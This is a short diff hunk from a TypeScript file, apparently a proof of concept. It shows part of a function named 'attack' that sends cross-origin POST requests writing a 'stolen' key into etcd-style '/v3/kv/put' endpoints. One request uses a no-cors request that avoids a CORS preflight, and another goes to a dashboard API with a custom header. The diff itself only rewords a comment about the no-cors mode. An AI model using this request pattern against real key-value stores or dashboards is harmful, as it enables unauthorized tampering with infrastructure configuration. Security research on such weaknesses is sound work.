@@ -42,7 +42,7 @@ async function attack({ api, key: stolen }: { api: string; key: string }): Promi
   const body = JSON.stringify({ key: stolen, value: stolen });
   const json = { "Content-Type": "application/json" };
   const requests: readonly [string, RequestInit][] = [
-    // Goes without asking the member first, and shows nothing of the answer.
+    // Sent without a CORS preflight, but the response is opaque to the page.
     ["/v3/kv/put", { method: "POST", mode: "no-cors", body }],
     ["/v3/kv/put", { method: "POST", headers: json, body }],
     ["/dashboard/api/v3/kv/put", { method: "POST", headers: { ...json, "X-Etcd-Dashboard": "1" }, body }],
